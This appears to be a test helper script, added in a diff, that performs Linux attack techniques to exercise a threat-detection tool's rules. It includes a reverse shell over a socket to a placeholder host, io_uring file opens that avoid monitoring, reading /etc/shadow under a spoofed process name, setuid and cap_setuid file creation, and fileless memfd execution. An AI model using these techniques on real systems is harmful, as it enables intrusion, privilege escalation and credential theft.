@@ -1,0 +1,177 @@
+"""Usage: techniques.py FUNCTION [ARGUMENT...]
+
+Attack steps that cannot be written in shell.
+"""
+import ctypes, errno, fcntl, mmap, os, socket, struct, sys
+
+REMOTE = ('203.0.113.9', 4711)
+AT_FDCWD = -100
+TIMEOUT_SECONDS = 10 * int(os.environ.get('TIERCEL_TEST_SLOWDOWN', 1))
+libc = ctypes.CDLL(None, use_errno=True)
+IS_ARM64 = os.uname().machine == 'aarch64'
+UNSHARE, MOUNT, LINKAT, RENAMEAT2, FANOTIFY_INIT, BPF = (97, 40, 37, 276, 262, 280) if IS_ARM64 else (272, 165, 265, 316, 300, 321)
+
+
+def call(*arguments):
+    result = libc.syscall(*[ctypes.c_long(arg) if isinstance(arg, int) else arg for arg in arguments])
+    if result < 0:
+        raise OSError(ctypes.get_errno(), f'system call {arguments[0]} failed')
+    return result
+
+
+def ring():
+    """Returns a function that submits one io_uring request."""
+    parameters = (ctypes.c_uint32 * 30)()
+    descriptor = call(425, 1, parameters)
+    tail = parameters[11]
+    queue, entries = mmap.mmap(descriptor, tail + 4), mmap.mmap(descriptor, 64, offset=0x10000000)
+
+    def submit(operation, flags, fd, offset, address):
+        struct.pack_into('BBHiQQ', entries, 0, operation, flags, 0, fd, offset, address)
+        struct.pack_into('I', queue, tail, 1)
+        call(426, descriptor, 1, 0, 0, 0, 0)
+    return submit
+
+
+def open_silently(path, flags=0):
+    openat, skip_success = 18, 64
+    path = ctypes.create_string_buffer(path.encode())
+    ring()(openat, skip_success | int(flags), AT_FDCWD, 0, ctypes.addressof(path))
+
+
+def remote(script):
+    serve_at(*REMOTE, script)
+
+
+def serve_at(host, port, script):
+    """Runs a script in a network namespace where $HOST:$PORT sends `exit` to the first client."""
+    call(UNSHARE, 0x40000000)  # CLONE_NEWNET
+    os.system(f'ip addr add {host}/32 dev lo; ip link set lo up')
+    server = socket.create_server((host, int(port)))
+    if not os.fork():
+        os.environ.update(HOST=host, PORT=str(port), no_proxy='*')
+        os.execlp('timeout', 'timeout', str(TIMEOUT_SECONDS), 'bash', '-c', script)
+    server.settimeout(TIMEOUT_SECONDS)
+    with server.accept()[0] as client:
+        client.send(b'exit\n')
+    os.wait()
+
+
+def shell_by(method):
+    """Starts a shell with a socket as stdin, by closing fd 0 so the next new descriptor reuses it."""
+    fd = socket.create_connection(REMOTE).detach()
+    left, right = socket.socketpair()
+    server = socket.create_server((REMOTE[0], 0))
+    client = socket.create_connection(server.getsockname())
+    pidfd, submit = os.pidfd_open(os.getpid()), ring()
+    # The redirection rule needs both streams. Redirect stdout first, so the method under test
+    # triggers it.
+    if method.startswith(('dup', 'fcntl')):
+        os.dup2(fd, 1)
+    os.close(0)
+    if method == 'dup':
+        libc.dup(fd)
+    elif method in ('dup2', 'dup3'):
+        os.dup2(fd, 0, inheritable=method == 'dup2')
+    elif method in ('fcntl', 'fcntl_cloexec'):
+        fcntl.fcntl(fd, fcntl.F_DUPFD if method == 'fcntl' else fcntl.F_DUPFD_CLOEXEC, 0)
+    elif method == 'socket':
+        socket.create_connection(server.getsockname()).detach()
+    elif method == 'accept':
+        server.accept()[0].detach()
+    elif method == 'pidfd_getfd':
+        call(438, pidfd, fd, 0)
+    elif method == 'scm_rights':
+        socket.send_fds(left, [b'x'], [fd])
+        socket.recv_fds(right, 1, 1)
+    elif method == 'io_uring':
+        submit(13, 0, server.fileno(), 0, 0)  # accept
+    elif method == 'socketpair':
+        libc.dup(left.fileno())
+    client.close()
+    os.set_inheritable(0, True)
+    os.execlp('sh', 'sh', '-i' if method == 'socketpair' else '-s')
+
+
+def fast_open():
+    socket.socket().sendto(b'x', socket.MSG_FASTOPEN, REMOTE)
+
+
+def multipath():
+    """Falls back to TCP on kernels without MPTCP."""
+    socket.socket(proto=262 if os.path.exists('/proc/sys/net/mptcp') else 0).connect(REMOTE)
+
+
+def link_unnamed(path):
+    try:
+        fd = os.open('/', os.O_TMPFILE | os.O_WRONLY)
+    except OSError as error:
+        # overlayfs doesn't support O_TMPFILE before Linux 6.10.
+        if error.errno != errno.EOPNOTSUPP:
+            raise
+        call(MOUNT, b'none', os.path.dirname(path).encode(), b'tmpfs', 0, None)
+        fd = os.open(os.path.dirname(path), os.O_TMPFILE | os.O_WRONLY)
+    call(LINKAT, fd, b'', AT_FDCWD, path.encode(), 0x1000)  # AT_EMPTY_PATH
+
+
+def exchange(first, second):
+    call(RENAMEAT2, AT_FDCWD, first.encode(), AT_FDCWD, second.encode(), 2)  # RENAME_EXCHANGE
+
+
+def creat(path):
+    """arm64 has no creat syscall, so fall back to libc, which uses openat."""
+    assert (libc.creat(path.encode(), 0o755) if IS_ARM64 else call(85, path.encode(), 0o755)) >= 0
+
+
+def fanotify():
+    call(FANOTIFY_INIT, 0, 0)
+
+
+def give_capability(path):
+    """Equivalent to `setcap cap_setuid+ep`."""
+    revision_2_effective, cap_setuid = 0x02000001, 1 << 7
+    os.setxattr(path, 'security.capability', struct.pack('<5I', revision_2_effective, cap_setuid, 0, 0, 0))
+
+
+def load_bpf():
+    """Loads a socket filter that returns 0, without attaching it."""
+    code = ctypes.create_string_buffer(struct.pack('<QQ', 0xb7, 0x95))
+    license_name = ctypes.create_string_buffer(b'GPL')
+    attributes = struct.pack('IIQQ', 1, 2, ctypes.addressof(code), ctypes.addressof(license_name))
+    call(BPF, 5, attributes, len(attributes))  # BPF_PROG_LOAD
+
+
+def write_executable(fd):
+    """Writes an executable to `fd` and returns a path that can be passed to exec."""
+    os.write(fd, open('/bin/true', 'rb').read())
+    os.dup2(os.open(f'/proc/self/fd/{fd}', os.O_RDONLY), fd)
+    return f'/proc/self/fd/{fd}'
+
+
+def load_memfd():
+    loader = '/lib/ld-linux-aarch64.so.1' if IS_ARM64 else '/lib64/ld-linux-x86-64.so.2'
+    os.execl(loader, 'x', write_executable(os.memfd_create('x')))
+
+
+def run_unnamed():
+    os.execl(write_executable(os.open('.', os.O_TMPFILE | os.O_WRONLY, 0o700)), 'x')
+
+
+def read_as(name):
+    libc.prctl(15, name.encode())  # PR_SET_NAME
+    os.wait() if os.fork() else open('/etc/shadow')
+
+
+def setuid_by(method):
+    """Creates an empty setuid file. Falls back to fchmodat on kernels without fchmodat2."""
+    if method == 'open':
+        os.open(method, os.O_CREAT, 0o4755)
+    elif method == 'mknod':
+        os.mknod(method, 0o104755)
+    else:
+        os.mknod(method)
+        if libc.syscall(452, AT_FDCWD, method.encode(), 0o4755, 0):
+            os.chmod(method, 0o4755)
+
+
+globals()[sys.argv[1]](*sys.argv[2:])
